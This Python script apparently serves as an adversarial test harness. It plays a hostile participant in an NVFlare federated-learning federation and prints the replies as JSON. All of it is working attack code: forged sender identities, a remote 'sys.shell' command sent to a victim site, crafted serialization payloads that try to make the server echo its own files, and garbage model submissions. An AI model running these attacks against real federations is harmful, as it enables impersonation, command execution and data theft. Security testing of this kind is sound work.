"""A hospital that attacks its federation: ``hostile_hospital.py KIT VICTIM PORT``.

It authenticates with its own kit, and replies to the server's commands with garbage. Given a job id on stdin,
it sends every NVFlare message to the victim, the server and their job processes, under its own, the victim's
and the server's name. It also connects to ``PORT``, the victim's internal listener, and finally submits an
invalid result. Prints the attempts and their replies as JSON.
"""

import inspect
import json
import os
import sys
import time
import uuid
from collections.abc import Iterator
from concurrent.futures import ThreadPoolExecutor
from pathlib import Path
from typing import Any

import msgpack  # type: ignore[import-untyped]
from nvflare.apis.fl_constant import ReservedKey, ReservedTopic, ServerCommandNames
from nvflare.apis.fl_context import FLContext
from nvflare.apis.shareable import ReservedHeaderKey, Shareable
from nvflare.apis.signal import Signal
from nvflare.fuel.f3.cellnet import cell as cell_module
from nvflare.fuel.f3.cellnet import net_agent
from nvflare.fuel.f3.cellnet.cell import Cell
from nvflare.fuel.f3.cellnet.defs import CellChannel, MessageHeaderKey
from nvflare.fuel.f3.drivers.driver_params import DriverParams
from nvflare.fuel.f3.message import Message
from nvflare.fuel.f3.streaming.stream_const import StreamHeaderKey
from nvflare.fuel.sec.authn import set_add_auth_headers_filters
from nvflare.fuel.utils.class_loader import get_class_name
from nvflare.fuel.utils.fobs import lobs
from nvflare.fuel.utils.fobs.datum import Datum, DatumRef
from nvflare.fuel.utils.fobs.decomposer import DataClassDecomposer, DictDecomposer
from nvflare.fuel.utils.fobs.fobs import FOBS_DATA, FOBS_DECOMPOSER, FOBS_TYPE
from nvflare.private import admin_defs, defs
from nvflare.private.defs import ClientType, new_cell_message
from nvflare.private.fed.authenticator import Authenticator
from nvflare.private.fed.client.admin_commands import AdminCommands
from nvflare.private.fed.client.client_req_processors import ClientRequestProcessors
from nvflare.private.fed.server.server_commands import ServerCommands
from nvflare.private.fed.utils.fed_utils import fobs_initialize

from tier_local.nvflare.patches.message_rules import MESSAGE_RULES, STREAM, STREAM_DATA, CellRole, may_send
from tier_local.nvflare.provisioning.kit import Kit

_FORGED = "forged"
_SECONDS = 10.0
_CONCURRENCY = 16


def _constants(*holders: Any) -> Iterator[str]:
    for holder in holders:
        for name, value in inspect.getmembers(holder):
            if isinstance(value, str) and not name.startswith("__"):
                yield value


def known_messages() -> set[tuple[str, str]]:
    """Return every (channel, topic) that NVFlare defines or that ``MESSAGE_RULES`` lists."""
    admin_topics = [
        topic for known in ClientRequestProcessors.request_processors for topic in known.get_topics()
    ]
    admin_topics += _constants(defs.TrainingTopic, defs.SysCommandTopic, defs.InfoCollectorTopic)
    admin_topics += _constants(defs.ComponentCallerTopic, defs.ControlCommandTopic)
    topics = {
        CellChannel.CLIENT_MAIN: admin_topics,
        CellChannel.CLIENT_COMMAND: [command.get_command_name() for command in AdminCommands.commands],
        CellChannel.SERVER_COMMAND: [
            *(command.get_command_name() for command in ServerCommands.commands),
            *_constants(ServerCommandNames),
        ],
        CellChannel.AUX_COMMUNICATION: _constants(ReservedTopic),
        "_net_manager": [value for name, value in vars(net_agent).items() if name.startswith("_TOPIC")],
    }
    return {
        *((message.channel, message.topic) for message in MESSAGE_RULES),
        *((channel, topic) for channel, of_channel in topics.items() for topic in of_channel),
    }


def echoed_file(path: str) -> bytes:
    """Return a FOBS request whose cookies reference a file of the receiver, which echoes cookies."""
    file = {"datum_id": str(uuid.uuid4()), "datum_type": 3, "dot": 0, "value": path}
    cookies = {"file": _fobs_value(Datum, DataClassDecomposer, {"data": file})}
    return _message(
        _fobs_value(Shareable, DictDecomposer, {"__headers__": {ReservedHeaderKey.COOKIE_JAR: cookies}})
    )


def encode_as_dataclass(kind: type) -> bytes:
    """Return a FOBS value of a type, encoded with the generic dataclass decomposer."""
    return _message(_fobs_value(kind, DataClassDecomposer, {}))


def repeated_cookie(value: bytes, times: int, **headers: Any) -> bytes:
    """Return a FOBS request that contains the value once and references it ``times`` times."""
    number = uuid.uuid4()
    place = _fobs_value(DatumRef, DataClassDecomposer, {"data": {"datum_id": str(number), "unwrap": True}})
    headers[ReservedHeaderKey.COOKIE_JAR] = {"many": [place] * times}
    head = lobs.HEADER_STRUCT.pack(lobs.MARKER_DATUM_BLOB, 0, lobs.DATUM_ID_LEN + len(value))
    return (
        _message(_fobs_value(Shareable, DictDecomposer, {"__headers__": headers}))
        + head
        + number.bytes
        + value
    )


def _message(body: dict[str, Any]) -> bytes:
    data = msgpack.packb(body)
    return bytes(lobs.HEADER_STRUCT.pack(lobs.MARKER_MAIN, 0, len(data)) + data)


def _fobs_value(kind: type, by: type, data: Any) -> dict[str, Any]:
    return {FOBS_TYPE: get_class_name(kind), FOBS_DECOMPOSER: get_class_name(by), FOBS_DATA: data}


class HostileSite:
    """The hospital's NVFlare cells, with an authenticated session."""

    def __init__(self, kit: Kit, victim: str) -> None:
        self._kit, self._victim = kit, victim
        self.server_url = "tcp://{}:{}".format(*kit.server_address())
        self.site = self._cell(kit.name, self.server_url)
        self.site.register_request_cb(channel=CellChannel.CLIENT_MAIN, topic="*", cb=self.handle_command)
        self.site.start()
        self._sign_in()
        self._sign(self.site)

    def handle_command(self, _command: Message) -> Message:
        """Reply to a server command with garbage."""
        return new_cell_message({}, 7)

    def connect_to_job(self, job: str) -> None:
        """Connect as a process of the job, and as a node."""
        self.job_id = job
        self.job = self._cell(f"{self._kit.name}.{job}", self.server_url)
        self.node = self._cell(f"_admin_{uuid.uuid4()}", self.server_url)
        self.job.start()
        self.node.start()
        _wait_until_connected(self.job, self.node)
        self._sign(self.job)
        self._sign(self.node)

    def _sign(self, cell: Cell) -> None:
        """Attach the session's credentials to all messages of the cell."""
        set_add_auth_headers_filters(cell, self._kit.name, *self._session)
        cell.core_cell.add_outgoing_request_filter("*", "*", _forge)

    def _cell(self, name: str, url: str) -> Cell:
        credentials = {
            DriverParams.CA_CERT.value: str(self._kit.root_certificate_file),
            DriverParams.CLIENT_CERT.value: str(self._kit.certificate_file),
            DriverParams.CLIENT_KEY.value: str(self._kit.key_file),
        }
        identities = {"server": self._kit.server_name, self._victim: self._victim}
        return Cell(name, url, secure=True, credentials=credentials, auth_identity_map=identities)

    def _sign_in(self) -> None:
        context = FLContext()
        context.set_public_props({ReservedKey.IDENTITY_NAME: self._kit.name})
        token, signature, ssid, _ = Authenticator(
            cell=self.site,
            project_name=json.loads((self._kit.folder / "startup" / "fed_client.json").read_text())[
                "servers"
            ][0]["name"],
            client_name=self._kit.name,
            client_type=ClientType.REGULAR,
            expected_sp_identity=self._kit.server_name,
            secure_mode=True,
            root_cert_file=str(self._kit.root_certificate_file),
            private_key_file=str(self._kit.key_file),
            cert_file=str(self._kit.certificate_file),
            msg_timeout=_SECONDS,
            retry_interval=0.5,
        ).authenticate(context, Signal())
        self._session = (token, signature, ssid)

    def attempts(self) -> Iterator[tuple[Cell, str | None, str, str, str, bool]]:
        """Yield (cell, forged origin, target, channel, topic, streamed) for every attempt."""
        victim, job = self._victim, self.job_id
        for channel, topic in sorted(known_messages()):
            for target in (victim, f"{victim}.{job}"):
                yield self.site, None, target, channel, topic, False
                yield self.job, None, target, channel, topic, True
                yield self.site, "server", target, channel, topic, False
                yield self.site, f"server.{job}", target, channel, topic, True
            for target in ("server", f"server.{job}"):
                yield self.site, victim, target, channel, topic, False
                yield self.job, f"{victim}.{job}", target, channel, topic, True
                yield self.site, "server", target, channel, topic, False
            if may_send(CellRole.NODE, CellRole.SERVER, channel, topic):
                yield self.node, None, "server", channel, topic, True
            if not may_send(CellRole.SITE, CellRole.SERVER, channel, topic):
                yield self.site, None, "server", channel, topic, False
            if not may_send(CellRole.SITE_JOB, CellRole.SERVER_JOB, channel, topic):
                yield self.job, None, f"server.{job}", channel, topic, True

    def try_message(
        self, cell: Cell, origin: str | None, target: str, channel: str, topic: str, streamed: bool
    ) -> Any:
        """Send one message, and return the reply's return code and error."""
        request = new_cell_message({_FORGED: origin}, admin_defs.Message(topic=topic, body="pwd"))
        if streamed:
            request.add_headers({StreamHeaderKey.CHANNEL: channel, StreamHeaderKey.TOPIC: topic})
            channel, topic = STREAM, STREAM_DATA
        reply = cell.core_cell.send_request(channel, topic, target, request, timeout=_SECONDS)
        return reply.get_header(MessageHeaderKey.RETURN_CODE), reply.get_header(MessageHeaderKey.ERROR)

    def dial(self, url: str, name: str) -> Any:
        """Connect to a listener under a forged name, and send the victim a shell command."""
        cell = self._cell(f"caller-{uuid.uuid4()}", url)
        cell.core_cell.communicator.local_endpoint.name = name
        cell.core_cell.add_outgoing_request_filter("*", "*", _forge)
        cell.start()
        _wait_until_connected(cell)
        command = new_cell_message({_FORGED: name}, admin_defs.Message(topic="sys.shell", body="pwd"))
        reply = cell.core_cell.send_request(
            CellChannel.CLIENT_MAIN, "admin", self._victim, command, timeout=2.0
        )
        return reply.get_header(MessageHeaderKey.RETURN_CODE), reply.get_header(MessageHeaderKey.ERROR)

    def read(self, path: str) -> bytes:
        """Try to make the server's job process echo one of its own files; return the reply."""
        request = Message({StreamHeaderKey.PAYLOAD_ENCODING: "fobs"}, echoed_file(path))
        cell_module.decode_payload = lambda *_args, **_more: None
        reply = self.job.send_request(
            channel=CellChannel.AUX_COMMUNICATION,
            topic=ReservedTopic.JOB_HEART_BEAT,
            target=f"server.{self.job_id}",
            request=request,
            timeout=_SECONDS,
        )
        return b"".join(reply.payload or [])

    def submit_garbage(self) -> None:
        """Submit an undecodable result to the job."""
        nonsense = Message({StreamHeaderKey.PAYLOAD_ENCODING: "fobs"}, b"\xc1")
        self.job.send_blob(
            CellChannel.SERVER_COMMAND, ServerCommandNames.SUBMIT_UPDATE, f"server.{self.job_id}", nonsense
        ).result(_SECONDS)


def _wait_until_connected(*cells: Cell) -> None:
    end = time.monotonic() + _SECONDS
    while not all(cell.core_cell.agents for cell in cells) and time.monotonic() < end:
        time.sleep(0.05)


def _forge(request: Message) -> None:
    origin = request.headers.pop(_FORGED, None)
    if origin is not None:
        request.set_header(MessageHeaderKey.ORIGIN, origin)


def main(kit: str, victim: str, port: str) -> None:
    """Run all attacks and print the results."""
    fobs_initialize()
    hostile = HostileSite(Kit.load(Path(kit)), victim)
    job = sys.stdin.readline().strip()
    hostile.connect_to_job(job)
    with ThreadPoolExecutor(_CONCURRENCY) as pool:
        attempts = list(hostile.attempts())
        results = pool.map(lambda attempt: hostile.try_message(*attempt), attempts)
        replies = [
            {
                "from": cell.get_fqcn(),
                "as": origin,
                "to": target,
                "what": f"{channel}:{topic}",
                "reply": reply,
            }
            for (cell, origin, target, channel, topic, _), reply in zip(attempts, results, strict=True)
        ]
        calls = [
            (url, name)
            for url in (f"stcp://localhost:{port}", hostile.server_url)
            for name in (hostile.site.get_fqcn(), "server", f"server.{job}", victim, f"{victim}.{job}")
            if (url, name) not in ((f"stcp://localhost:{port}", victim), (hostile.server_url, "server"))
        ]
        for (url, name), reply in zip(calls, pool.map(lambda call: hostile.dial(*call), calls), strict=True):
            replies.append({"from": url, "as": name, "to": victim, "reply": reply})
    replies.append({"reads": hostile.read("/proc/self/cmdline").decode(errors="replace")})
    hostile.submit_garbage()
    sys.stdout.write(json.dumps(replies))
    sys.stdout.flush()
    os._exit(0)


if __name__ == "__main__":
    main(*sys.argv[1:])
